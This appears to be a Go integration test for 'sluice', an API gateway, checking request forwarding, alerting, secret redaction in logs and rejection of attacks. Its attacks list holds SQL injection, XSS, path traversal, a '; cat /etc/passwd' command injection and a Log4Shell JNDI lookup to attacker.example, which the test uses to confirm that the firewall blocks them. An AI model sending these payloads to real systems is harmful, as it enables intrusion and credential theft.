package apps

import (
	"encoding/base64"
	"encoding/json"
	"fmt"
	"net"
	"net/http"
	"net/url"
	"strings"
	"testing"

	"sluice/internal/must"
	"sluice/internal/testkit"
)

// The scripts plant these secrets. The judge searches for the parts that no escaping changes.
const (
	passwordWord = "Marzipan47"
	password     = passwordWord + "';--<b>" // passwords may look like attacks
	token        = "q7Xv2LmR9sKd4TzB8nWc5HyJ3fGp6AeU"
	mailbox      = "annika.lindqvist"
	email        = mailbox + "@acme.example"
)

// clientIP is the address of the applications' clients. Attacks come from others.
const clientIP = "127.0.0.1"

// wantAllForwarded completes rule 1: clients hide some failures, so the access log must show no error of sluice. It
// returns the number of the clients' requests. The gateway must have stopped.
func (g *gateway) wantAllForwarded(t *testing.T) (requests int) {
	for line := range strings.Lines(read(t, g.dir, "access.log")) {
		var entry struct {
			ClientIP string `json:"client_ip"`
			Origin   string
			Status   int
		}
		if err := json.Unmarshal([]byte(line), &entry); err != nil {
			t.Fatalf("%v in %s", err, line)
		}
		if entry.ClientIP != clientIP {
			continue
		}
		requests++
		clientLeft := entry.Status == 499
		if entry.Origin != "upstream" && !clientLeft {
			t.Errorf("rule 1: sluice responded in place of the application: %s", line)
		}
	}
	if requests == 0 {
		t.Error("rule 1: no request went through sluice")
	}
	t.Logf("%d requests", requests)
	return requests
}

// wantMostValidated checks that the OpenAPI document describes the requests. Otherwise, they prove nothing about
// validation.
func (g *gateway) wantMostValidated(t *testing.T, requests int) {
	matched := strings.Count(read(t, g.dir, "access.log"), `"operation":`)
	if matched < requests/2 {
		t.Errorf("the OpenAPI document matches only %d of %d requests", matched, requests)
	}
}

// wantNoBanAndNoPage is rule 2. A play is shorter than an alert takes to fire, so a pending error_rate counts as a
// page. Other pending pages must end without firing.
func (g *gateway) wantNoBanAndNoPage(t *testing.T) {
	const evaluations = "sluice_alert_evaluations_total"
	admin := testkit.NewClient(t, adminURL)
	before := metric(admin, evaluations)
	testkit.Await(t, "the alert rules are evaluated", func() bool { return metric(admin, evaluations) != before })

	g.Eventually(testkit.Timeout, func() error {
		var alerts []struct{ Rule, Severity, State, Summary string }
		g.command(t, &alerts, "alert", "list")
		for _, a := range alerts {
			switch {
			case a.Severity != "page":
			case a.State != "pending" || a.Rule == "error_rate":
				t.Errorf("rule 2: %s is %s: %s", a.Rule, a.State, a.Summary)
				return nil
			case a.Rule != "disk": // that one is about the machine of the test
				return fmt.Errorf("rule 2: %s stays pending: %s", a.Rule, a.Summary)
			}
		}
		return nil
	})
	if len(g.pages) > 0 {
		t.Errorf("rule 2: sluice has paged: %s", <-g.pages)
	}

	var bans []json.RawMessage
	g.command(t, &bans, "ban", "list")
	for _, ban := range bans {
		t.Errorf("rule 2: there is a ban: %s", ban)
	}
}

// wantNoSecrets is rule 3. The gateway must have stopped.
func (g *gateway) wantNoSecrets(t *testing.T, issued []string) {
	secrets := append([]string{passwordWord, token, mailbox}, issued...)
	for shift := range 3 { // Basic authentication may have the password at any offset of its Base64
		secrets = append(secrets, base64.StdEncoding.EncodeToString([]byte(password[shift:shift+9])))
	}
	for _, name := range []string{"access.log", "security.log"} {
		for line := range strings.Lines(read(t, g.dir, name)) {
			for _, secret := range secrets {
				if strings.Contains(strings.ToLower(line), strings.ToLower(secret)) {
					t.Errorf("rule 3: %s has %q: %s", name, secret, line)
				}
			}
		}
	}
}

// field is a request with the word VALUE in its query, or in a body that is JSON or a form.
type field struct{ method, target, body string }

var attacks = []string{
	"' OR 1=1--",
	"1' UNION SELECT password FROM users WHERE email='" + email + "'--",
	"<script>alert('" + token + "')</script>",
	"../../../../etc/passwd",
	"; cat /etc/passwd",
	"${jndi:ldap://attacker.example/a}",
}

// wantAttacksRejected is rule 4. A ban would reject an attack that the firewall misses, so each request has its own
// address, each field has its own key, and a harmless value must pass at the end.
func (g *gateway) wantAttacksRejected(t *testing.T, fields []field) {
	for i, f := range fields {
		key := g.createKey(t, fmt.Sprint("attacker-", i))
		for j, attack := range attacks {
			got := f.send(t, net.IPv4(127, byte(i+1), byte(j+1), 1), key, attack)
			if !isBlocked(got) {
				t.Errorf("rule 4: %q in %v gets %d: %.200s", attack, f, got.Status, got.Body)
			}
		}
		if isBlocked(f.send(t, net.IPv4(127, byte(i+1), 0, 1), key, "harmless")) {
			t.Errorf("rule 4: a harmless value in %v is rejected, so the attacks show nothing", f)
		}
	}
}

func isBlocked(r *testkit.Response) bool {
	return r.Status == http.StatusForbidden && strings.Contains(string(r.Body), "/errors/blocked")
}

func (f field) send(t *testing.T, from net.IP, key, value string) *testkit.Response {
	options := []testkit.Option{testkit.Header("X-API-Key", key)}
	if json.Valid([]byte(f.body)) {
		body := strings.ReplaceAll(f.body, `"VALUE"`, string(must.Get(json.Marshal(value))))
		options = append(options, testkit.Body("application/json", []byte(body)))
	} else if f.body != "" {
		body := strings.ReplaceAll(f.body, "VALUE", url.QueryEscape(value))
		options = append(options, testkit.Body("application/x-www-form-urlencoded", []byte(body)))
	}
	client := testkit.NewClient(t, gatewayURL)
	dialer := &net.Dialer{LocalAddr: &net.TCPAddr{IP: from}}
	client.HTTP.Transport.(*http.Transport).DialContext = dialer.DialContext
	return client.Do(f.method, strings.ReplaceAll(f.target, "VALUE", url.QueryEscape(value)), options...)
}
